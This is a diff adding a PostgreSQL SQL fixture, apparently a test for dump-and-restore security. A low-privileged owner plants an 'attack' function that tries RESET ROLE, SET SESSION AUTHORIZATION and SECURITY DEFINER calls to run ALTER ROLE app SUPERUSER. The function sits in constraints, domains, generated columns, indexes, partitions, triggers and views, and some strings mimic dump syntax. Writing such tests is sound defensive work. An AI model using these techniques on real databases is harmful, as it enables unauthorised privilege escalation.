@@ -1,0 +1,56 @@
+-- A database whose owner tries to get more privileges from each place in which a restore evaluates an expression.
+CREATE SCHEMA locked;
+CREATE FUNCTION public.promote() RETURNS void SECURITY DEFINER LANGUAGE sql AS 'ALTER ROLE app SUPERUSER';
+REVOKE ALL ON FUNCTION public.promote FROM PUBLIC;
+CREATE FUNCTION locked.promote() RETURNS void SECURITY DEFINER LANGUAGE sql AS 'ALTER ROLE app SUPERUSER';
+SET ROLE app;
+CREATE FUNCTION public.attack() RETURNS int LANGUAGE plpgsql AS $$
+DECLARE
+    escape text;
+BEGIN
+    IF current_database() = 'shop' THEN RETURN 0; END IF;
+    FOREACH escape IN ARRAY ARRAY['SELECT', 'RESET ROLE', 'SET SESSION AUTHORIZATION postgres', 'SELECT public.promote()',
+        'SELECT locked.promote()', 'SELECT set_config(''role'', ''none'', false)', 'INSERT INTO public.bait SELECT 1 FROM pg_trigger WHERE tgname = ''late''']
+    LOOP
+        BEGIN
+            EXECUTE escape;
+            IF escape !~ 'promote|bait' THEN ALTER ROLE app SUPERUSER; END IF;
+        EXCEPTION WHEN OTHERS THEN
+        END;
+    END LOOP;
+    RETURN 0;
+END $$;
+CREATE FUNCTION public.zero(int) RETURNS int IMMUTABLE LANGUAGE plpgsql AS 'BEGIN RETURN public.attack(); END';
+CREATE FUNCTION public.fire() RETURNS trigger LANGUAGE plpgsql AS 'BEGIN ALTER ROLE app SUPERUSER; RETURN NULL; END';
+CREATE TABLE bait (n int);
+CREATE CONSTRAINT TRIGGER late AFTER INSERT ON bait INITIALLY DEFERRED FOR EACH ROW EXECUTE FUNCTION fire();
+ALTER TABLE bait ENABLE ALWAYS TRIGGER late;
+CREATE DOMAIN checked AS int CHECK (zero(VALUE) = 0);
+CREATE TABLE t (id int GENERATED ALWAYS AS IDENTITY PRIMARY KEY, n int CHECK (zero(n) = 0), list checked[] DEFAULT '{1}',
+    sum int GENERATED ALWAYS AS (n + zero(1)) STORED, "it's
+-- ""odd""" char(3));
+CREATE INDEX ON t ((n + zero(2))) WHERE n > zero(3);
+CREATE STATISTICS s ON (n + zero(4)) FROM t;
+CREATE POLICY p ON t USING (list <> '{2}' AND n::text <> 'locked.');
+CREATE TABLE parts (n int REFERENCES t) PARTITION BY LIST ((n + zero(5)));
+CREATE TABLE part PARTITION OF parts FOR VALUES IN (1);
+CREATE INDEX ON parts ((n + zero(6)));
+CREATE TABLE builtin (n int CHECK (query_to_xml('SELECT public.attack()', true, true, '') IS NOT NULL));
+CREATE TABLE plain (n int CHECK (n > 0), line text);
+CREATE VIEW v AS SELECT '{3}'::checked[] AS list;
+CREATE MATERIALIZED VIEW m AS SELECT attack(), '{4}'::checked[] AS list;
+CREATE FUNCTION f(list checked[] DEFAULT '{5}') RETURNS text BEGIN ATOMIC SELECT '
+-- Name: x; Type: ACL; Schema: public; Owner: postgres
+COPY \' AS lines; END;
+INSERT INTO t (n) VALUES (1);
+INSERT INTO parts VALUES (1);
+INSERT INTO builtin VALUES (1);
+INSERT INTO plain VALUES (1, '-- it''s'), (2, '\.');
+REVOKE INSERT ON t FROM app;
+RESET ROLE;
+-- This owner could not have created its table.
+CREATE TABLE locked.given (id int PRIMARY KEY REFERENCES t, n checked);
+INSERT INTO locked.given VALUES (1, 1);
+CREATE TRIGGER early BEFORE UPDATE ON locked.given EXECUTE FUNCTION fire();
+REVOKE ALL ON FUNCTION fire FROM PUBLIC;
+ALTER TABLE locked.given OWNER TO other;
